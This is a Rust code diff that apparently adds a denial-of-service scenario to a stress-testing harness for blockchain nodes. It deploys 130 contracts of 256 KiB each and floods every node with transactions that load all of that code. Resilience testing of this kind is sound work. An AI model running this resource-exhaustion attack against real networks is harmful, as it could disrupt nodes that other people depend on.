@@ -44,6 +44,7 @@ pub(super) fn attacks(attack: Attack, members: &[Member]) -> anyhow::Result<Vec<
         Attack::NonceGaps => Ok(vec![tokio::spawn(fills_the_pool(rpc))]),
         Attack::SlowTransactions => Ok(vec![tokio::spawn(sends(rpc, &SM3))]),
         Attack::SlowBursts => Ok(vec![tokio::spawn(sends_bursts(rpc))]),
+        Attack::LargeContracts => Ok(vec![tokio::spawn(loads_large_contracts(members.to_vec()))]),
         Attack::Events => Ok(vec![tokio::spawn(sends(rpc, &LOGS))]),
         Attack::SlowCalls => {
             let call = json!({"data": hex::encode_prefixed(HASHES)});
@@ -93,6 +94,30 @@ async fn sends(rpc: Rpc, code: &'static [u8]) -> anyhow::Result<()> {
         let (raw, _) = account.sign(0, TxKind::Create, code.to_vec().into(), GAS);
         let _ = rpc.send_raw(&raw).await;
         tokio::time::sleep(Duration::from_millis(50)).await;
+    }
+    Ok(())
+}
+
+/// Deploys more code than a block may load, and sends transactions that load all of it to every node.
+async fn loads_large_contracts(members: Vec<Member>) -> anyhow::Result<()> {
+    let nodes = members.iter().map(|member| member.rpc(1)?.from(ADDRESS));
+    let nodes = nodes.collect::<anyhow::Result<Vec<_>>>()?;
+    let first = nodes.first().context("nobody to attack")?;
+    let chain_id = first.quantity("eth_chainId", json!([])).await?;
+    let (owner, mut loader) = (Account::of("attacker with contracts", chain_id)?, vec![]);
+    for nonce in 0..130 {
+        // Returns 256 KiB that begin with its own address.
+        let (raw, _) = owner.sign(nonce, TxKind::Create, hex!("305f52620400005ff3").into(), GAS);
+        first.send_raw(&raw).await?;
+        // PUSH20, EXTCODESIZE, POP.
+        loader.extend([&[0x73], owner.address().create(nonce).as_slice(), &[0x3b, 0x50]].concat());
+    }
+    for (number, rpc) in nodes.iter().cycle().enumerate() {
+        let account = Account::of(&format!("attacker that loads {number}"), chain_id)?;
+        let _ = rpc
+            .send_raw(&account.sign(0, TxKind::Create, loader.clone().into(), 1_000_000).0)
+            .await;
+        tokio::time::sleep(Duration::from_millis(20)).await;
     }
     Ok(())
 }
